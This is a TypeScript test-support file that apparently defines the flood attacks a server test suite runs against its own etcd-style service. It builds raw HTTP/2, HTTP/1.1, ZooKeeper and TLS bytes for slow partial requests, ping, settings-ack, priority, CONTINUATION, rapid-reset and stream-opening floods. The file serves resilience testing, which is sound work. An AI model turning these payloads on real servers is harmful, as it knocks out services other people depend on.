/**
 * The attacks of floods.ts. None of them makes a valid request.
 */

import {
  frame,
  frameFlag,
  frameType,
  headerBlock,
  preface,
  u32,
} from '../support/api/http2-frames.js';
import { helloFrame } from '../support/zookeeper/zk-client.js';

/** What each connection of an attack sends. */
export interface Attack {
  /** The first bytes. The connections take turns. */
  readonly starts: readonly Uint8Array[];
  /** Makes the source of all further writes of a connection. @default it stays silent, and there
   * are many such connections */
  readonly next?: () => () => Uint8Array;
}

const join = (...parts: readonly (Uint8Array | string)[]): Uint8Array =>
  Buffer.concat(parts.map((part) => Buffer.from(part)));

const http2 = join(preface, frame(frameType.settings, 0, 0));
const request = [':method', 'POST', ':scheme', 'http', ':path', '/etcdserverpb.KV/Put'];
const block = headerBlock([...request, ':authority', 'a', 'content-type', 'application/grpc']);
const headers = (id: number): Uint8Array =>
  frame(frameType.headers, frameFlag.endHeaders, id, block);

/** A call whose message has begun, and is long. */
const longCall = join(http2, headers(1), frame(frameType.data, 0, 1, [0, ...u32(2_000_000)]));

/** Repeats a frame in writes of about 64 KiB. */
function repeating(bytes: Uint8Array): () => () => Uint8Array {
  const many = Buffer.alloc(bytes.length * Math.floor(65_536 / bytes.length), bytes);
  return () => () => many;
}

/** Opens streams, and sends these frames on each. */
function opening(after: (id: number) => readonly Uint8Array[]): () => () => Uint8Array {
  const writes: Uint8Array[] = [];
  const write = (at: number): Uint8Array => {
    const ids = Array.from({ length: 500 }, (_, n) => 2 * (500 * at + n) + 1);
    return join(...ids.flatMap((id) => [headers(id), ...after(id)]));
  };
  return () => {
    let next = 0;
    return () => {
      // The server closes the connection long before the ids repeat.
      const at = next++ % 200;
      writes[at] ??= write(at);
      return writes[at];
    };
  };
}

/** By name. */
export const attacks: Readonly<Record<string, Attack>> = {
  silent: { starts: [new Uint8Array(0)] },
  idle: { starts: [http2] },
  bytes: {
    starts: [
      join(longCall, Uint8Array.of(0, 0x40, 0, frameType.data, 0, ...u32(1))),
      join('POST /v3/kv/put HTTP/1.1\r\nHost: localhost\r\nContent-Length: 4000000\r\n\r\n'),
      join(helloFrame({}), Uint8Array.from(u32(1_000_000))),
      Uint8Array.of(0x16, 3, 1, 0x3f, 0, 1),
    ],
    next: () => () => Uint8Array.of(32),
  },
  pings: { starts: [http2], next: repeating(frame(frameType.ping, 0, 0, new Uint8Array(8))) },
  acks: { starts: [http2], next: repeating(frame(frameType.settings, frameFlag.ack, 0)) },
  priorities: {
    starts: [http2],
    next: repeating(frame(frameType.priority, 0, 1, [0, 0, 0, 0, 1])),
  },
  unknown: { starts: [http2], next: repeating(frame(0x42, 0, 0)) },
  continuations: {
    starts: [join(http2, frame(frameType.headers, 0, 1, block))],
    next: repeating(frame(frameType.continuation, 0, 1)),
  },
  empty: { starts: [longCall], next: repeating(frame(frameType.data, 0, 1)) },
  data: { starts: [longCall], next: repeating(frame(frameType.data, 0, 1, [0])) },
  resets: { starts: [http2], next: opening((id) => [frame(frameType.rstStream, 0, id, u32(8))]) },
  streams: { starts: [http2], next: opening(() => []) },
};
